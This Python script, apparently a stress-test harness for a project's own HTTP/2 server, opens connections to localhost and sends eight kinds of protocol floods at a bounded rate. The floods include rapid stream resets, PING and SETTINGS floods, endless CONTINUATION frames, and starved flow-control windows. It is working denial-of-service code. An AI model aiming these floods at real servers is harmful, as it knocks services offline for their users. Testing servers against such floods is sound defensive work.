"""A client of HTTP/2 that means harm, at a bounded rate: python3 http2_floods.py PORT SECONDS SHOTS_PER_SECOND.

Each connection does one thing over and over, and comes back when it is closed. The last line says what was sent."""

import collections
import itertools
import json
import pathlib
import socket
import sys
import time

sys.path.insert(0, str(pathlib.Path(__file__).resolve().parents[1]))

from support.http2_frames import (CONTINUATION, DATA, END_HEADERS, END_STREAM, HEADERS, PING, POST, PREFACE, PRIORITY, RST_STREAM,
                                  SETTINGS, WINDOW_UPDATE, frame, request, setting)

WHOLE = END_HEADERS | END_STREAM


def resets(stream):
    return frame(HEADERS, request(b"/topics/t"), WHOLE, stream) + frame(RST_STREAM, (8).to_bytes(4, "big"), stream=stream)


def pings(_):
    return frame(PING, b"12345678")


def changes_of_settings(stream):
    return frame(SETTINGS, setting(4, 65535 - stream % 1000))


def empty_pieces(stream):
    begin = frame(HEADERS, request(b"/topics/flood", method=POST), END_HEADERS, 1) if stream == 1 else b""
    return begin + frame(DATA, stream=1) * 4


def heads_without_end(stream):
    begin = frame(HEADERS, request(b"/topics/t"), stream=1) if stream == 1 else b""
    return begin + frame(CONTINUATION, b"\x0f\x7f\x01" + b"x", stream=1)


def closed_windows(stream):
    """Answers that nobody takes."""
    begin = frame(SETTINGS, setting(4, 0)) if stream == 1 else b""
    return begin + frame(HEADERS, request(b"/topics/t?since=earliest"), WHOLE, stream)


def windows_by_the_byte(stream):
    begin = b""
    if stream == 1:
        begin = frame(SETTINGS, setting(4, 1)) + frame(HEADERS, request(b"/topics/t?since=earliest"), WHOLE, 1)
    return begin + frame(WINDOW_UPDATE, (1).to_bytes(4, "big"), stream=1) * 4


def priorities(stream):
    return frame(PRIORITY, (0).to_bytes(4, "big") + b"\x10", stream=stream + 2)


FLOODS = (resets, pings, changes_of_settings, empty_pieces, heads_without_end, closed_windows, windows_by_the_byte, priorities)


class Attacker:
    """`reads`: whether it takes what it is sent."""

    def __init__(self, port, flood, reads):
        self.port, self.flood, self.reads = port, flood, reads
        self.link = None

    def shoot(self, count):
        try:
            if not self.link:
                self.link = socket.create_connection(("127.0.0.1", self.port), 5)
                self.link.setblocking(False)
                self.link.send(PREFACE + frame(SETTINGS))
                self.streams = itertools.count(1, 2)
            if self.reads:
                while self.link.recv(1 << 16):
                    pass
                raise ConnectionError
        except BlockingIOError:
            pass
        except OSError:
            self.close()
            return 0
        try:
            self.link.send(b"".join(self.flood(next(self.streams)) for _ in range(count)))
        except BlockingIOError:
            return 0
        except OSError:
            self.close()
            return 0
        return count

    def close(self):
        if self.link:
            self.link.close()
            self.link = None


def main(port, seconds, rate):
    attackers = [Attacker(port, flood, reads) for flood in FLOODS for reads in (True, False)]
    sent = collections.Counter()
    begin, due = time.monotonic(), 0.0
    for attacker in itertools.cycle(attackers):
        if due >= seconds:
            break
        time.sleep(max(0.0, begin + due - time.monotonic()))
        sent[attacker.flood.__name__] += attacker.shoot(10)
        due += 10 / rate
    for attacker in attackers:
        attacker.close()
    print(json.dumps(sent))


if __name__ == "__main__":
    main(int(sys.argv[1]), float(sys.argv[2]), float(sys.argv[3]))
